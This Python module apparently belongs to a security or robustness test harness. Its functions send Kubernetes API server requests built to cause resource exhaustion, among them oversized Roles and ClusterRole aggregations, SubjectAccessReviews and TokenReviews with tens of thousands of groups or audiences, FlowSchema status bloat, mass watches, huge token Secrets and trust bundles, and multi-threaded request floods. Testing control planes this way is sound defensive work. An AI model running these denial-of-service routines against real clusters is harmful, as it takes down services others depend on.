"""Attacks with roles, bindings, tokens, certificates and FlowSchemas."""

import base64
import json
import time

from attacker import MERGE_PATCH, PODS, pod_spec
from cluster import Client, stranger

RBAC = "/apis/rbac.authorization.k8s.io/v1"
ROLES, BINDINGS = f"{RBAC}/namespaces/default/roles", f"{RBAC}/namespaces/default/rolebindings"
REVIEWS = "/apis/authorization.k8s.io/v1"
CERTIFICATES = "/apis/certificates.k8s.io/v1"
ACCOUNTS, SECRETS = "/api/v1/namespaces/default/serviceaccounts", "/api/v1/namespaces/default/secrets"
AS_EVE = "Impersonate-User: eve\r\n"
EVE = [{"kind": "User", "name": "eve"}]


def named(name, **fields):
    return {"metadata": {"name": name}} | fields


def rule(verbs, resources, groups=("",)):
    return {"verbs": verbs, "apiGroups": groups, "resources": resources}


def grant(attacker, name, rules, subjects=EVE):
    """Creates and binds a Role, unless a limit forbids it."""
    attacker.ask("POST", ROLES, named(name, rules=rules))
    attacker.ask("POST", BINDINGS, named(name, roleRef={"kind": "Role", "name": name}, subjects=subjects))


def words(count, prefix=""):
    return [f"{prefix}{number:04}" for number in range(count)]


def pem(label, content):
    text = base64.b64encode(content).decode()
    return "\n".join([f"-----BEGIN {label}-----", *(text[at : at + 64] for at in range(0, len(text), 64)), f"-----END {label}-----\n"])


def role_with_a_long_verb(attacker):
    """A user who may create Roles sends one whose verb of 1 MB applies to 20,000 resources."""
    grant(attacker, "author", [rule(["create"], ["roles"], ["*"])])
    attacker.ask("POST", ROLES, named("long", rules=[rule(["v" * 1_000_000], words(1_000), words(20))]), headers=AS_EVE)


def roles_that_are_slow_to_compare(attacker):
    """A user with many rules sends Roles with 20,000 permissions, of which each is compared with each rule."""
    grant(attacker, "author", [rule(["create"], ["roles"], ["*"])])
    for number in range(10):
        grant(attacker, f"r{number}", [rule(["*"], words(1_000, "a/"), ["*"])] * 45)
    wanted = named("wide", rules=[rule(["get"], words(1_000, "b/"), words(20))])
    attacker.repeat(lambda _: attacker.ask("POST", ROLES, wanted, headers=AS_EVE), 4)


def review_with_many_groups(attacker):
    """A SubjectAccessReview names one group 49,000 times, and that group has 2,000 bindings."""
    binding = {"roleRef": {"kind": "ClusterRole", "name": "view"}, "subjects": [{"kind": "Group", "name": "g"}]}
    attacker.repeat(lambda number: attacker.must("POST", BINDINGS, named(f"b{number}", **binding)), 2_000)
    spec = {"groups": ["g"] * 49_000, "resourceAttributes": {"verb": "none", "namespace": "default"}}
    attacker.must("POST", f"{REVIEWS}/subjectaccessreviews", {"spec": spec})


def review_with_many_audiences(attacker):
    """The largest token that is accepted has 1,400 audiences. Sixteen reviews at once name 49,000 other audiences."""
    attacker.must("POST", ACCOUNTS, named("a"))
    token = attacker.must("POST", f"{ACCOUNTS}/a/token", {"spec": {"audiences": words(1_400, "a")}})["status"]["token"]
    review = {"spec": {"token": token, "audiences": [f"{number:05}" for number in range(49_000)]}}
    attacker.repeat(lambda _: attacker.ask("POST", "/apis/authentication.k8s.io/v1/tokenreviews", review), 16, threads=16)


def flow_schemas_with_a_large_status(attacker):
    """FlowSchemas fill their size limit. Then each gets a large status, and all are read again after each change."""
    path, spec = "/apis/flowcontrol.apiserver.k8s.io/v1/flowschemas", {"priorityLevelConfiguration": {"name": "catch-all"}}
    for number in range(100):
        attacker.must("POST", path, named(f"s{number}", spec=spec))
    for number in range(90):
        attacker.ask("POST", path, {"metadata": {"name": f"p{number}", "annotations": {"a": "x" * (100_000 >> number // 4)}}, "spec": spec})
    conditions = [{"type": "Dangling", "status": "False"}] + [{"type": kind, "status": "True", "message": '"' * 500} for kind in words(1_000)]
    change = {"status": {"conditions": conditions}}
    attacker.repeat(lambda number: attacker.ask("PATCH", f"{path}/s{number}/status", change, MERGE_PATCH), 100, threads=2, seconds=15)


def many_large_roles(attacker):
    """A user gets 150 of the largest Roles, lists the rules, and writes Roles."""
    grant(attacker, "author", [rule(["create"], ["roles"], ["*"])])
    large = lambda number: [rule(["*"], [f"{number}-{row}"] + ["a"] * 1_000, ["*"]) for row in range(48)]
    attacker.repeat(lambda number: grant(attacker, f"r{number}", large(number)), 150, threads=2, seconds=12)
    attacker.must("POST", f"{REVIEWS}/selfsubjectrulesreviews", {"spec": {"namespace": "default"}}, headers=AS_EVE)
    attacker.repeat(lambda number: attacker.ask("POST", ROLES, named(f"e{number}"), headers=AS_EVE), 4)


def aggregation_with_many_selectors(attacker):
    """A ClusterRole has 1,000 selectors, and each selects the same large roles."""
    for number in range(4):
        meta = {"name": f"r{number}", "labels": {"a": "b"}}
        attacker.must("POST", f"{RBAC}/clusterroles", {"metadata": meta, "rules": [rule(["get"], ["a"] * 1_000)] * 48})
    time.sleep(1)
    for count in (1_000, 300):
        aggregation = {"clusterRoleSelectors": [{"matchLabels": {"a": "b"}}] * count}
        attacker.ask("POST", f"{RBAC}/clusterroles", named(f"all{count}", aggregationRule=aggregation))
    time.sleep(3)


def many_aggregated_roles(attacker):
    """600 small ClusterRoles aggregate one large role."""
    aggregation = {"clusterRoleSelectors": [{"matchLabels": {"a": "b"}}]}
    attacker.repeat(lambda number: attacker.must("POST", f"{RBAC}/clusterroles", named(f"r{number}", aggregationRule=aggregation)), 600)
    rules = [rule([str(row)], ["a"] * 1_000) for row in range(45)]
    attacker.must("POST", f"{RBAC}/clusterroles", {"metadata": {"name": "large", "labels": {"a": "b"}}, "rules": rules})
    time.sleep(15)


def watches_of_a_large_account(attacker):
    """A ServiceAccount opens 900 watches. Then the account and the Secret of its token become large."""
    attacker.must("POST", ACCOUNTS, named("a"))
    attacker.must("POST", SECRETS, named("a"))
    grant(attacker, "watch", [rule(["watch"], ["endpoints"])], [{"kind": "ServiceAccount", "name": "a"}])
    request = {"spec": {"audiences": [], "boundObjectRef": {"kind": "Secret", "name": "a"}}}
    token, tls, watches = attacker.must("POST", f"{ACCOUNTS}/a/token", request)["status"]["token"], stranger(), []
    for _ in range(900):
        watches.append(Client(attacker.leader, tls, token))
        watches[-1].send("GET", "/api/v1/namespaces/default/endpoints?watch=1")
        watches[-1].head()
    attacker.must("PUT", f"{SECRETS}/a", named("a", data=dict.fromkeys(words(20_000), "")))
    attacker.must("PUT", f"{ACCOUNTS}/a", {"metadata": {"name": "a", "annotations": dict.fromkeys(words(20_000), "")}})
    time.sleep(9)


def large_token_secrets(attacker):
    """150 token Secrets have 20,000 entries each. Their account does not exist, so they wait for it."""
    data = dict.fromkeys(words(20_000), "")

    def create(number):
        meta = {"name": f"s{number}", "annotations": {"kubernetes.io/service-account.name": "absent"}}
        attacker.ask("POST", SECRETS, {"metadata": meta, "type": "kubernetes.io/service-account-token", "data": data})

    attacker.repeat(create, 150, threads=4, seconds=18)


def pods_with_many_trust_bundles(attacker):
    """Pods select the same ClusterTrustBundle of 1 MB with a thousand different selectors."""
    authority = b"\x30" + bytes.fromhex("0603551d13 0405 3003 0101ff") + bytes(700_000)
    spec = {"signerName": "a.example/s", "trustBundle": pem("CERTIFICATE", authority)}
    attacker.must("POST", f"{CERTIFICATES}/clustertrustbundles", named("a.example:s:one", spec=spec))
    selector = lambda key: {"matchExpressions": [{"key": key, "operator": "DoesNotExist"}]}
    sources = [{"clusterTrustBundle": {"signerName": "a.example/s", "labelSelector": selector(key), "path": key}} for key in words(1_000)]
    for number in range(20):
        spec = pod_spec(nodeName=f"n{attacker.leader}", volumes=[{"name": "v", "projected": {"sources": sources}}])
        attacker.must("POST", PODS, named(f"p{number}", spec=spec))
    time.sleep(3)


def many_namespaces(attacker):
    """A client creates 3,000 namespaces, and keeps changing the ConfigMap that is compared with all of them."""
    attacker.repeat(lambda number: attacker.must("POST", "/api/v1/namespaces", named(f"n{number}")), 3_000, seconds=10)
    change = lambda number: {"data": {"ca.crt": str(number)}}
    path = "/api/v1/namespaces/kube-system/configmaps/kube-root-ca.crt"
    attacker.repeat(lambda number: attacker.ask("PATCH", path, change(number), MERGE_PATCH), 20_000, seconds=6)


def review_with_odd_metadata(attacker):
    """The metadata of a review is not an object."""
    for metadata in ("text", [], 1):
        attacker.ask("POST", "/apis/authentication.k8s.io/v1/selfsubjectreviews", {"metadata": metadata})


def reviews_of_groups_that_share_their_bindings(attacker):
    """Each of a user's 1,000 groups is a subject of the same 110 ClusterRoleBindings."""
    groups = words(1_000, "g")
    binding = {"roleRef": {"kind": "ClusterRole", "name": "view"}, "subjects": [{"kind": "Group", "name": group} for group in groups]}
    attacker.repeat(lambda number: attacker.ask("POST", f"{RBAC}/clusterrolebindings", named(f"b{number}", **binding)), 110, threads=4)
    review = json.dumps({"spec": {"user": "eve", "groups": groups, "resourceAttributes": {"verb": "x", "resource": "pods"}}})
    attacker.repeat(lambda _: attacker.ask("POST", f"{REVIEWS}/subjectaccessreviews", review), 2_000, threads=400, seconds=4)
